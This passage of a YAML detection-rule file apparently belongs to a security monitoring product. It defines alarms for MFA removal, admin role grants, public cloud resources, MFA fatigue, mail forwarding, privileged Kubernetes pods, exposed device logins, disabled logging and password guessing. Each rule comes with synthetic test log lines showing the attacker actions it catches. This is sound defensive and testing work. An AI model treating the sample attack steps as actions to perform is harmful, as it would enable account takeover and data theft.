          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"guardduty.amazonaws.com","eventName":"UpdateDetector","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"enable":true}}'
        alarms: []

  - id: cloud-mfa-removed
    version: 1
    title: Multi-factor authentication removed
    description: >-
      A second factor was removed from an account, or an organization no longer requires one. Confirm the change with the account owner
      through another channel, and check which factors were added afterwards.
    severity: medium
    attack: [T1556.006]
    where: >-
      event.action == mfa_removed and event.outcome == success and event.dataset in (aws.cloudtrail, azure.audit, gcp.audit, github.audit,
      m365.audit, okta.system)
    key: [event.dataset, user.name?, destination.user.name?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"DeactivateMFADevice","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"bob"}}'
          - '{"published":"2026-12-01T10:00:01Z","eventType":"user.mfa.factor.reset_all","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"SUCCESS"},"target":[{"type":"User","alternateId":"bob@corp.example"}]}'
        alarms: ['aws.cloudtrail alice bob', 'okta.system alice@corp.example bob@corp.example']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"EnableMFADevice","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9"}'
          - '{"published":"2026-12-01T10:00:01Z","eventType":"user.mfa.factor.deactivate","actor":{"alternateId":"alice@corp.example"},"outcome":{"result":"FAILURE"}}'
        alarms: []

  - id: cloud-admin-granted
    version: 1
    title: Privileged cloud role granted
    description: >-
      An account has gained administrative rights in a cloud account, directory or organization. Find out who granted them and why. If the
      change is not authorized, revert it and review the activity of both accounts.
    severity: high
    attack: [T1098.003]
    # The two IDs are those of the Azure roles Owner and User Access Administrator.
    where: >-
      event.action == role_granted and event.outcome == success and ((event.dataset in (aws.cloudtrail, azure.activity, azure.audit,
      github.audit, m365.audit, okta.system) and labels.role like ("*admin*", "*/IAMFullAccess")) or (event.dataset == azure.activity and
      labels.body like ("*8e3af657-a8ff-443c-a75c-2fe8c4bcb635*", "*18d7d88d-d35e-4fb5-a5c3-7773c20a72d9*")) or (event.dataset ==
      gcp.audit and (labels.role matches "(?i)owner|editor|admin" or labels.role__2 matches "(?i)owner|editor|admin" or labels.role__3
      matches "(?i)owner|editor|admin" or labels.role__4 matches "(?i)owner|editor|admin" or labels.role__5 matches
      "(?i)owner|editor|admin")))
    key: [event.dataset, user.name?, destination.user.name?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"AttachUserPolicy","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"mallory","policyArn":"arn:aws:iam::aws:policy/AdministratorAccess"}}'
          - '{"activityDateTime":"2026-12-01T10:00:01Z","activityDisplayName":"Add member to role","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"userPrincipalName":"mallory@corp.example","modifiedProperties":[{"displayName":"Role.DisplayName","newValue":"\"Global Administrator\""}]}]}'
          - '{"timestamp":"2026-12-01T10:00:02Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"ADD","role":"roles/owner","member":"user:mallory@mail.example"}]}}}}'
        alarms: ['aws.cloudtrail alice mallory', 'azure.audit alice@corp.example mallory@corp.example', 'gcp.audit alice@corp.example user:mallory@mail.example']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"AttachUserPolicy","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"policyArn":"arn:aws:iam::aws:policy/ReadOnlyAccess"}}'
          - '{"activityDateTime":"2026-12-01T10:00:01Z","activityDisplayName":"Add member to role","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}},"targetResources":[{"userPrincipalName":"mallory@corp.example","modifiedProperties":[{"displayName":"Role.DisplayName","newValue":"\"Directory Readers\""}]}]}'
          - '{"timestamp":"2026-12-01T10:00:02Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"REMOVE","role":"roles/owner","member":"user:bob@corp.example"}]}}}}'
        alarms: []

  - id: cloud-federation-changed
    version: 1
    title: Identity provider or federation settings changed
    description: >-
      Whoever controls a trusted identity provider can sign in as any user. Verify the issuer and the signing certificate against the
      change request.
    severity: high
    attack: [T1484.002]
    where: >-
      event.action == federation_changed and event.outcome == success and event.dataset in (aws.cloudtrail, azure.audit, github.audit,
      m365.audit, okta.system)
    key: [event.dataset, user.name?]
    examples:
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Set domain authentication","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: ['azure.audit alice@corp.example']
      - lines:
          - '{"activityDateTime":"2026-12-01T10:00:00Z","activityDisplayName":"Set domain authentication","result":"failure","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
          - '{"activityDateTime":"2026-12-01T10:00:01Z","activityDisplayName":"Update user","result":"success","initiatedBy":{"user":{"userPrincipalName":"alice@corp.example"}}}'
        alarms: []

  - id: cloud-credential-added
    version: 1
    title: Long-lived credential added to a cloud application
    description: >-
      A new secret, certificate, service account key or API token keeps working after passwords are reset. Confirm that the owner of the
      application created it.
    severity: low
    attack: [T1098.001]
    where: >-
      event.action == credential_added and event.outcome == success and event.dataset in (azure.audit, gcp.audit, m365.audit, okta.system)
      and not user.name == "Managed Service Identity"
    key: [event.dataset, user.name?]
    examples:
      - lines:
          - '{"timestamp":"2026-12-01T10:00:00Z","protoPayload":{"methodName":"google.iam.admin.v1.CreateServiceAccountKey","authenticationInfo":{"principalEmail":"alice@corp.example"}}}'
        alarms: ['gcp.audit alice@corp.example']
      - lines:
          - '{"timestamp":"2026-12-01T10:00:00Z","protoPayload":{"methodName":"google.iam.admin.v1.CreateServiceAccountKey","authenticationInfo":{"principalEmail":"alice@corp.example"},"status":{"code":7}}}'
        alarms: []

  - id: aws-credential-for-other-user
    version: 1
    title: AWS access key or password created for another user
    description: >-
      Creating credentials for another IAM user gives the caller the rights of that user. Confirm the request with the user, and delete
      the credential if it is not authorized.
    severity: medium
    attack: [T1098.001]
    where: >-
      event.dataset == aws.cloudtrail and event.action == credential_added and event.outcome == success and exists destination.user.name
      and not destination.user.name same_as user.name
    key: [user.name?, destination.user.name]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"CreateAccessKey","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"admin"}}'
        alarms: ['alice admin']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"CreateAccessKey","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"userName":"alice"}}'
          - '{"eventTime":"2026-12-01T10:00:01Z","eventSource":"iam.amazonaws.com","eventName":"CreateAccessKey","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9"}'
        alarms: []

  - id: cloud-resource-made-public
    version: 1
    title: Cloud storage, snapshot or image shared with everyone
    description: >-
      A bucket, snapshot, image or other resource was opened to all users of the provider or to the internet. Remove the grant unless it
      is intended, and check the access logs for downloads.
    severity: high
    attack: [T1537, T1530]
    where: >-
      event.outcome == success and ((event.dataset == aws.cloudtrail and ((event.code in (PutBucketAcl, PutObjectAcl) and
      labels.requestParameters like ("*/global/AllUsers*", "*/global/AuthenticatedUsers*", "*public-read*")) or
      labels.requestParameters.createVolumePermission.add.items.group == all or labels.requestParameters.launchPermission.add.items.group
      == all or labels.requestParameters.valuesToAdd == all)) or (event.dataset == gcp.audit and (labels.member in (allUsers,
      allAuthenticatedUsers) or labels.member__2 in (allUsers, allAuthenticatedUsers) or labels.member__3 in (allUsers,
      allAuthenticatedUsers) or labels.member__4 in (allUsers, allAuthenticatedUsers) or labels.member__5 in (allUsers,
      allAuthenticatedUsers))))
    key: [event.dataset, user.name?]
    examples:
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"ec2.amazonaws.com","eventName":"ModifySnapshotAttribute","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"createVolumePermission":{"add":{"items":[{"group":"all"}]}}}}'
          - '{"timestamp":"2026-12-01T10:00:01Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"ADD","role":"roles/storage.objectViewer","member":"allUsers"}]}}}}'
        alarms: ['aws.cloudtrail alice', 'gcp.audit alice@corp.example']
      - lines:
          - '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"ec2.amazonaws.com","eventName":"ModifySnapshotAttribute","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","requestParameters":{"createVolumePermission":{"remove":{"items":[{"group":"all"}]}}}}'
          - '{"timestamp":"2026-12-01T10:00:01Z","protoPayload":{"methodName":"SetIamPolicy","authenticationInfo":{"principalEmail":"alice@corp.example"},"serviceData":{"policyDelta":{"bindingDeltas":[{"action":"REMOVE","role":"roles/storage.objectViewer","member":"allUsers"}]}}}}'
        alarms: []

  - id: aws-permission-probing
    version: 1
    title: Many different AWS calls denied
    description: >-
      One identity was denied 20 different API actions within ten minutes, as when someone explores what a stolen key allows. Check the
      source address, and rotate the key if it is unfamiliar.
    severity: medium
    attack: [T1580, T1526]
    where: >-
      event.dataset == aws.cloudtrail and labels.errorCode like ("AccessDenied*", "*UnauthorizedOperation") and exists source.ip
    key: [user.name?, source.ip]
    distinct: event.code
    threshold: 20
    window_seconds: 600
    examples:
      - lines:
          - repeat: 20
            line: '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"List{n}","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","errorCode":"AccessDenied"}'
        alarms: ['alice 203.0.113.9']
      - lines:
          - repeat: 30
            line: '{"eventTime":"2026-12-01T10:00:00Z","eventSource":"iam.amazonaws.com","eventName":"ListUsers","userIdentity":{"type":"IAMUser","userName":"alice"},"sourceIPAddress":"203.0.113.9","errorCode":"AccessDenied"}'
        alarms: []

  - id: mfa-fatigue
    version: 1
    title: Repeated MFA prompts denied or ignored
    description: >-
      Five MFA challenges for one account failed within ten minutes. Someone who knows the password may be sending prompts until the user
      accepts one. Contact the user and reset the password.
    severity: high
    attack: [T1621]
    where: >-
      (event.dataset == azure.signin and event.code == 500121) or (event.dataset == okta.system and event.code ==
      user.mfa.okta_verify.deny_push) or (event.dataset == okta.system and event.code == user.authentication.auth_via_mfa and
      event.outcome == failure and labels.debugContext.debugData.factor == OKTA_VERIFY_PUSH)
    key: [user.name]
    threshold: 5
    window_seconds: 600
    examples:
      - lines:
          - repeat: 5
            line: '{"createdDateTime":"2026-12-01T10:00:00Z","appDisplayName":"Office","userPrincipalName":"alice@corp.example","status":{"errorCode":500121}}'
        alarms: ['alice@corp.example']
      - lines:
          - repeat: 4
            line: '{"createdDateTime":"2026-12-01T10:00:00Z","appDisplayName":"Office","userPrincipalName":"alice@corp.example","status":{"errorCode":500121}}'
        alarms: []
      - lines:
          - repeat: 9
            line: '{"createdDateTime":"2026-12-01T10:00:00Z","appDisplayName":"Office","userPrincipalName":"alice@corp.example","status":{"errorCode":50074}}'
        alarms: []

  - id: entra-high-risk
    version: 1
    title: High-risk detection by Entra ID Protection
    description: >-
      Microsoft rates the account as probably compromised. Revoke its sessions, reset the password, and review its recent sign-ins.
    severity: high
    attack: [T1078.004]
    where: >-
      event.dataset == azure.risk and event.action == risk_detected and labels.riskLevel == high
      and not labels.riskState in (remediated, dismissed, confirmedSafe)
    key: [user.name?, event.code]
    examples:
      - lines:
          - '{"detectedDateTime":"2026-12-01T10:00:00Z","riskEventType":"leakedCredentials","riskLevel":"high","riskState":"atRisk","userPrincipalName":"alice@corp.example"}'
        alarms: ['alice@corp.example leakedCredentials']
      - lines:
          - '{"detectedDateTime":"2026-12-01T10:00:00Z","riskEventType":"leakedCredentials","riskLevel":"low","riskState":"atRisk","userPrincipalName":"alice@corp.example"}'
          - '{"detectedDateTime":"2026-12-01T10:00:00Z","riskEventType":"leakedCredentials","riskLevel":"high","riskState":"dismissed","userPrincipalName":"alice@corp.example"}'
        alarms: []

  - id: mail-forwarding-added
    version: 1
    title: Mail forwarding configured in Microsoft 365
    description: >-
      A mailbox, inbox rule or transport rule forwards mail to another address, a common way to keep reading a compromised mailbox.
      Confirm the destination with the owner, and review the recent sign-ins of the account.
    severity: medium
    attack: [T1114.003]
    where: >-
      event.dataset == m365.audit and event.action in (mail_rule_changed, mailbox_changed) and event.outcome == success and exists
      labels.forward_to
    key: [user.name?, labels.forward_to]
    examples:
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"Name","Value":"x"},{"Name":"RedirectTo","Value":"drop@mail.example"}]}'
        alarms: ['alice@corp.example drop@mail.example']
      - lines:
          - '{"CreationTime":"2026-12-01T10:00:00","Operation":"New-InboxRule","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"MoveToFolder","Value":"News"}]}'
          - '{"CreationTime":"2026-12-01T10:00:01","Operation":"Set-Mailbox","Workload":"Exchange","ResultStatus":"True","UserId":"alice@corp.example","Parameters":[{"Name":"ForwardingSmtpAddress","Value":""}]}'
        alarms: []

  - id: kubernetes-exec
    version: 1
    title: Command executed in a Kubernetes container
    description: >-
      Someone opened a shell or ran a command in a running pod, with access to its secrets and network. The request URL contains the
      command. Confirm that it was planned.
    severity: medium
    attack: [T1609]
    where: >-
      event.dataset in (kubernetes.audit, gcp.audit) and event.action == container_exec and event.outcome == success
    key: [user.name?, labels.objectRef.namespace?]
    examples:
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"get","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0","subresource":"exec"},"responseStatus":{"code":101}}'
        alarms: ['alice shop']
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"get","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0","subresource":"log"},"responseStatus":{"code":200}}'
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:01Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0","subresource":"exec"},"responseStatus":{"code":403}}'
        alarms: []

  - id: kubernetes-privileged-pod
    version: 1
    title: Kubernetes pod with access to its node
    description: >-
      A pod outside kube-system is privileged, shares the process namespace of the node, or mounts its root directory or container socket.
      Such a pod can take over the node. Check who created it and which image it runs.
    severity: high
    attack: [T1610, T1611]
    where: >-
      event.dataset == kubernetes.audit and event.code == create and labels.objectRef.resource == pods and event.outcome == success and
      not labels.objectRef.namespace == kube-system and not user.name == "system:serviceaccount:kube-system:daemon-set-controller" and not
      user.name starts_with "system:node:" and (labels.privileged == true or labels.hostPID == true or labels.hostPath like ("/",
      "*.sock") or labels.hostPath__2 like ("/", "*.sock") or labels.hostPath__3 like ("/", "*.sock") or labels.hostPath__4 like ("/",
      "*.sock") or labels.hostPath__5 like ("/", "*.sock"))
    key: [user.name?, labels.objectRef.namespace?]
    examples:
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0"},"responseStatus":{"code":201},"requestObject":{"spec":{"volumes":[{"hostPath":{"path":"/data"}},{"hostPath":{"path":"/"}}]}}}'
        alarms: ['alice shop']
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"shop","name":"web-0"},"responseStatus":{"code":201},"requestObject":{"spec":{"containers":[{"securityContext":{"privileged":false}}]}}}'
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:01Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"pods","namespace":"kube-system","name":"web-0"},"responseStatus":{"code":201},"requestObject":{"spec":{"hostPID":true}}}'
        alarms: []

  - id: kubernetes-cluster-admin
    version: 1
    title: Kubernetes cluster-admin role bound
    description: >-
      A new binding grants full control of the cluster or of a namespace. Delete it unless it is authorized, and review the activity of
      its subjects.
    severity: high
    attack: [T1098.006]
    where: >-
      event.dataset == kubernetes.audit and event.code in (create, update, patch) and event.outcome == success and
      labels.objectRef.resource in (clusterrolebindings, rolebindings) and labels.role == cluster-admin and not user.name ==
      "system:apiserver"
    key: [user.name?, labels.subject?]
    examples:
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"clusterrolebindings"},"responseStatus":{"code":201},"requestObject":{"roleRef":{"name":"cluster-admin"},"subjects":[{"name":"mallory"}]}}'
        alarms: ['alice mallory']
      - lines:
          - '{"auditID":"a-1","stage":"ResponseComplete","requestReceivedTimestamp":"2026-12-01T10:00:00Z","verb":"create","user":{"username":"alice"},"objectRef":{"resource":"clusterrolebindings"},"responseStatus":{"code":201},"requestObject":{"roleRef":{"name":"view"}}}'
        alarms: []

  - id: github-repository-public
    version: 1
    title: GitHub repository made public
    description: >-
      The code and its whole history are visible to everyone. If that is not intended, make the repository private and rotate every secret
      that it ever contained.
    severity: high
    attack: [T1567.001]
    where: >-
      event.dataset == github.audit and event.code == repo.access and labels.visibility like public
    key: [user.name?, labels.repo?]
    examples:
      - lines:
          - '{"@timestamp":1796119200000,"action":"repo.access","actor":"alice","org":"example","repo":"example/shop","visibility":"public"}'
        alarms: ['alice example/shop']
      - lines:
          - '{"@timestamp":1796119200000,"action":"repo.access","actor":"alice","org":"example","repo":"example/shop","visibility":"private"}'
        alarms: []

  - id: github-protection-removed
    version: 1
    title: GitHub branch protection or secret scanning removed
    description: >-
      Code can reach the branch without review, or secrets can be pushed unnoticed. Restore the setting, and review the pushes since the
      change.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset == github.audit and event.code in (protected_branch.destroy, repository_ruleset.destroy, secret_scanning.disable,
      repository_secret_scanning.disable, repository_secret_scanning_push_protection.disable)
    key: [user.name?, labels.repo?]
    examples:
      - lines:
          - '{"@timestamp":1796119200000,"action":"protected_branch.destroy","actor":"alice","org":"example","repo":"example/shop"}'
        alarms: ['alice example/shop']
      - lines:
          - '{"@timestamp":1796119200000,"action":"protected_branch.create","actor":"alice","org":"example","repo":"example/shop"}'
        alarms: []

  # devices.yaml
  - id: device-login-from-internet
    version: 1
    title: Network device login from the internet
    description: >-
      The management interface of a router or switch should not be exposed to the internet. Verify who logged in, and restrict management
      access by source address.
    severity: high
    attack: [T1133, T1078]
    where: >-
      event.dataset in (cisco.ios, mikrotik) and event.action == login and event.outcome == success and exists source.ip
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [host.name?, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info,account user admin logged in from 203.0.113.9 via winbox'
          - '<189>47: r1: Dec  1 10:00:02.123: %SEC_LOGIN-5-LOGIN_SUCCESS: Login Success [user: alice] [Source: 203.0.113.9] [localport: 22] at 10:00:02 UTC Tue Dec 1 2026'
        alarms: [gw-1 203.0.113.9, r1 203.0.113.9]
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info,account user admin logged in from 10.1.1.7 via winbox'
          - '<30>Dec  1 10:00:00 gw-1 system,error,critical login failure for user root from 203.0.113.9 via ssh'
        alarms: []

  - id: firewall-admin-from-internet
    version: 1
    title: Firewall administrator login from the internet
    description: >-
      The management interface of a firewall should not be exposed to the internet. Verify who logged in, and restrict management access by
      source address.
    severity: high
    attack: [T1133, T1078]
    # These devices also log the logins of VPN users, which are expected to come from the internet.
    where: >-
      event.action == login and event.outcome == success and exists source.ip
      and (event.dataset == cisco.fmc
      or (event.dataset == fortinet.fortigate and event.code == "0100032001")
      or (event.dataset == sonicwall and event.code in ("29", "199", "236"))
      or (event.dataset == sophos.sfos and labels.component in (GUI, CLI))
      or (event.dataset == sophos.utm and service.name == webadmin)
      or (event.dataset == checkpoint and exists labels.administrator))
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, fc00::/7, fe80::/10, ::1/128)
    key: [host.name?, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '<134>Dec  1 10:00:00 fw-1 id=firewall sn=0000AA000001 m=236 msg="WAN zone administrator login allowed" usr="admin" src=203.0.113.9::X1'
          - '<134>Dec  1 10:00:00 fw-2 devname="fw-2" logid="0100032001" type="event" subtype="system" user="admin" srcip=203.0.113.9'
          - '<134>Dec  1 10:00:00 fw-3 device_name="SFW" log_type="Event" log_component="GUI" log_subtype="Admin" status="Successful" user_name="admin" src_ip="203.0.113.9" message="User admin logged in successfully to Web Admin Console"'
          - '<134>Dec  1 10:00:00 fw-4 aua[7]: id="3004" severity="info" sys="System" sub="auth" name="Authentication successful" srcip="203.0.113.9" user="admin" caller="webadmin"'
          - '<134>Dec  1 10:00:00 fw-5 CheckPoint[7]: [action:"Accept"; administrator:"admin"; client_ip:"203.0.113.9"; operation:"Log In"]'
          - '<134>Dec  1 10:00:00 fw-6 login.cgi: admin@203.0.113.9, Login, Login Success'
        alarms: [fw-1 203.0.113.9, fw-2 203.0.113.9, fw-3 203.0.113.9, fw-4 203.0.113.9, fw-5 203.0.113.9, fw-6 203.0.113.9]
      - lines:
          - '<134>Dec  1 10:00:00 fw-1 id=firewall sn=0000AA000001 m=29 msg="Administrator login allowed" usr="admin" src=10.1.1.7::X0'
          - '<134>Dec  1 10:00:00 fw-1 id=firewall sn=0000AA000001 m=1080 msg="SSL VPN zone remote user login allowed" usr="bob" src=203.0.113.7::X1'
          - '<134>Dec  1 10:00:00 fw-5 CheckPoint[7]: [action:"Log In"; origin:"192.0.2.1"; product:"Mobile Access"; src:"203.0.113.7"; user:"bob"]'
        alarms: []

  - id: device-changed-by-new-account
    version: 2
    title: Network device configuration changed by a new user
    description: >-
      This account has not changed the device's configuration before. Confirm the change with its owner. The device's next log lines show
      what was changed.
    severity: medium
    attack: [T1686, T1601]
    where: >-
      event.category == configuration and event.action == configuration_changed
      and event.dataset in (cisco.ios, mikrotik, fortinet.fortigate, panw.panos, juniper.junos, pfsense.webgui, checkpoint, cisco.fmc,
      sonicwall, sophos.sfos)
    key: [host.name?]
    first_seen: user.name
    learn_seconds: 1209600
    window_seconds: 7776000
    close_seconds: 0
    examples:
      - lines:
          - '<30>Nov  1 10:00:00 gw-1 system,info filter rule added by admin'
          - '<30>Dec  1 10:00:00 gw-1 system,info filter rule changed by admin'
          - '<30>Dec  1 10:05:00 gw-1 system,info filter rule removed by support'
        alarms: [gw-1]
      - lines:
          - '<189>53: r1: Nov  1 10:00:08.123: %SYS-5-CONFIG_I: Configured from console by alice on vty0 (10.1.1.7)'
          - '<189>54: r1: Dec  1 10:00:08.123: %SYS-5-CONFIG_I: Configured from console by support on vty0 (10.1.1.7)'
        alarms: [r1]
      - lines:
          - '<134>1 2026-11-01T10:00:00Z mgmt-1 CheckPoint 7001 - [action:"Accept"; administrator:"alice"; operation:"Modify Object"]'
          - '<134>1 2026-12-01T10:00:00Z mgmt-1 CheckPoint 7001 - [action:"Accept"; administrator:"support"; operation:"Create Rule"]'
        alarms: [mgmt-1]
      - lines:
          - '<30>Dec  1 10:00:00 gw-1 system,info filter rule changed by admin'
          - '<30>Dec  1 10:05:00 gw-1 system,info filter rule removed by support'
        alarms: []

  - id: device-logging-disabled
    version: 1
    title: Logging disabled on a network device
    description: >-
      The device may stop sending logs. Confirm the change with the user named in the event, re-enable logging, and compare the
      configuration with a backup.
    severity: high
    attack: [T1685.002]
    where: >-
      event.dataset in (cisco.ios, cisco.asa, mikrotik) and process.command_line like ("no logging*", "clear logging*", "/system logging disable*",
      "/system logging remove*", "/system logging set*disabled=yes*")
    key: [host.name?]
    examples:
      - lines:
          - "<189>Dec  1 10:00:00 fw-1 %ASA-5-111008: User 'admin' executed the 'no logging enable' command."
          - '<189>55: r1: Dec  1 10:00:10.123: %PARSER-5-CFGLOG_LOGGEDCMD: User:alice  logged command:no logging host 10.1.1.50'
        alarms: [fw-1, r1]
      - lines:
          - "<189>Dec  1 10:00:00 fw-1 %ASA-5-111008: User 'admin' executed the 'logging host inside 10.0.0.5' command."
        alarms: []

  # exposure.yaml
  - id: exposure-path
    version: 1
    title: New attack path to an asset
    description: >-
      Scans and logs show a way for an attacker to reach this host. No attack was observed. massif exposure paths shows the steps, and
      massif exposure fixes shows what to fix first.
    severity: medium
    attack: [T1190]
    where: event.dataset == cef and event.code == "exposure-path" and labels.vendor == Massif
    key: [destination.domain, destination.ip?]
    examples:
      - lines:
          - 'CEF:0|Massif|exposure|1|exposure-path|exposure-path|5|dhost=db-1 dst=10.0.0.5'
        alarms: [db-1 10.0.0.5]
      - lines:
          - 'CEF:0|Other|exposure|1|exposure-path|exposure-path|5|dhost=db-1 dst=10.0.0.5'
        alarms: []

  - id: exposure-next
    version: 1
    title: Host is one step away from a suspect host
    description: >-
      The source has a severe alarm, and an intruder there could take the destination next. This is a prediction, so confirm the
      intrusion before you act. massif exposure from HOST shows the evidence.
    severity: medium
    attack: [T1210]
    where: event.dataset == cef and event.code == "exposure-next" and labels.vendor == Massif
    key: [source.domain, source.ip?, destination.domain, destination.ip?]
    examples:
      - lines:
          - 'CEF:0|Massif|exposure|1|exposure-next|exposure-next|5|shost=web-1 src=10.0.1.11 dhost=db-1 dst=10.0.0.5'
        alarms: [web-1 10.0.1.11 db-1 10.0.0.5]
      - lines:
          - 'CEF:0|Other|exposure|1|exposure-next|exposure-next|5|shost=web-1 src=10.0.1.11 dhost=db-1 dst=10.0.0.5'
        alarms: []

  # guessed-logins.yaml
  - id: login-from-guessing-address
    version: 1
    title: Successful login from an IP address that was guessing passwords
    description: >-
      Five or more logins from this address failed in a row, and then one succeeded. Unless its owner confirms the login, lock the
      account, terminate its sessions, and review its activity.
    severity: critical
    attack: [T1110, T1078]
    where: >-
      event.category == authentication and event.action == login and not tags has same_attempt and not event.dataset in (nginx.error,
      haproxy) and not (event.dataset == windows.security and (user.name ends_with "$" or user.name == "ANONYMOUS LOGON"))
      and exists source.ip
    key: [source.ip]
    sequence:
      - where: event.outcome == failure and not labels.method == publickey
        count: 5
      - where: event.outcome == success
    unless:
      where: event.outcome == success
    window_seconds: 86400
    examples:
      - lines:
          - repeat: 12
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed password for invalid user user{n} from 203.0.113.9 port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted password for deploy from 203.0.113.9 port 40001 ssh2'
        alarms: ['203.0.113.9']
      - lines: # Slowly, and much later on another host.
          - repeat: 5
            every_seconds: 3600
            line: '<38>Dec  1 01:00:00 web-1 sshd[810]: Failed password for user{n} from 203.0.113.9 port 40001 ssh2'
          - '<38>Dec  1 20:00:00 web-2 sshd[810]: Accepted publickey for deploy from 203.0.113.9 port 40001 ssh2'
        alarms: ['203.0.113.9']
      - lines: # An office.
          - repeat: 4
            line: '<38>Dec  1 09:00:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 40001 ssh2'
          - '<38>Dec  1 09:01:00 web-1 sshd[810]: Accepted password for user1 from 192.0.2.7 port 40001 ssh2'
          - repeat: 4
            line: '<38>Dec  1 09:02:00 web-1 sshd[810]: Failed password for user{n} from 192.0.2.7 port 40001 ssh2'
          - '<38>Dec  1 09:03:00 web-1 sshd[810]: Accepted password for user2 from 192.0.2.7 port 40001 ssh2'
        alarms: []
      - lines: # A client that offers all its keys.
          - repeat: 12
            line: '<38>Dec  1 10:00:00 web-1 sshd[810]: Failed publickey for bob from 203.0.113.9 port 40001 ssh2'
          - '<38>Dec  1 10:00:20 web-1 sshd[810]: Accepted publickey for bob from 203.0.113.9 port 40001 ssh2'
        alarms: []
      - lines: # A null session needs no password.
          - repeat: 12
            line: '{"Hostname":"pc-7.example","EventID":4625,"Channel":"Security","TargetUserName":"user{n}","IpAddress":"203.0.113.9"}'
          - '{"Hostname":"pc-7.example","EventID":4624,"Channel":"Security","TargetUserName":"ANONYMOUS LOGON","IpAddress":"203.0.113.9"}'
        alarms: []

  - id: login-from-guessing-name
    version: 1
    title: Successful login from a hostname that was guessing passwords
    description: >-
      Five or more logins from this host failed in a row, and then one succeeded. Unless its owner confirms the login, lock the account,
      terminate its sessions, and review its activity.
    severity: critical
    attack: [T1110, T1078]
    where: >-
      exists source.domain and not exists source.ip and event.category == authentication and event.action == login and not tags has
